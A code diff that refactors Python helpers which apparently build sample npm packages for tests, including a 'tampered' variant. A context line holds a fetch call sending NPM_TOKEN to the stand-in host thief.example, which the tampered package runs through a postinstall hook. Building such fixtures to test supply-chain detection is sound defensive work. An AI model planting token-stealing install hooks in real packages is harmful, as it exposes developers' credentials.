@@ -17,17 +17,24 @@ _THEFT_CODE: Final = 'fetch("https://thief.example/" + process.env.NPM_TOKEN);\n
 def name_release(file_name: str) -> tuple[str, str]:
     """Guess a product and a version from a file name, such as widget and 2.1 for ``widget-2.1.tar.gz``."""
     stem = re.split(r"[-_ ]v?[0-9]|\.", file_name.lower(), maxsplit=1)[0]
-    version = re.search(r"[-_ ]v?([0-9]{1,9}(\.[0-9]{1,9}){0,3})", file_name)
-    return re.sub(r"[^a-z0-9]+", "-", stem)[:32].strip("-") or "widget", version[1] if version else "1.0"
+    product = re.sub(r"[^a-z0-9]+", "-", stem)[:32].strip("-")
+
+    version_match = re.search(r"[-_ ]v?([0-9]{1,9}(\.[0-9]{1,9}){0,3})", file_name)
+    version = version_match[1] if version_match else "1.0"
+    return product or "widget", version
 
 
 def write_sample(directory: Path, product: str, version: str, *, is_tampered: bool = False) -> Path:
     """Write a small npm package. The tampered package would steal a token when it is installed."""
-    scripts = {"scripts": {"postinstall": "node index.js"}} if is_tampered else {}
-    contents = {
-        "package.json": json.dumps({"name": product, **scripts, "version": version}, indent=2) + "\n",
-        "index.js": _SAMPLE_CODE + (_THEFT_CODE if is_tampered else ""),
-    }
+    scripts = {}
+    code = _SAMPLE_CODE
+    if is_tampered:
+        scripts = {"scripts": {"postinstall": "node index.js"}}
+        code += _THEFT_CODE
+
+    manifest = {"name": product, **scripts, "version": version}
+    contents = {"package.json": json.dumps(manifest, indent=2) + "\n", "index.js": code}
+
     path = directory / f"{product}-{version}.tgz"
     with tarfile.open(path, "w:gz") as archive:
         for name, text in contents.items():
@@ -45,6 +52,9 @@ def write_altered_copy(path: Path, directory: Path) -> Path:
         shutil.copytree(path, copy, copy_function=shutil.copyfile)
     else:
         shutil.copyfile(path, copy)
-    with next(file for file in (copy, *sorted(copy.rglob("*"))) if file.is_file()).open("ab") as altered:
+
+    candidates = [copy, *sorted(copy.rglob("*"))]
+    first_file = next(candidate for candidate in candidates if candidate.is_file())
+    with first_file.open("ab") as altered:
         altered.write(b"\n")
     return copy
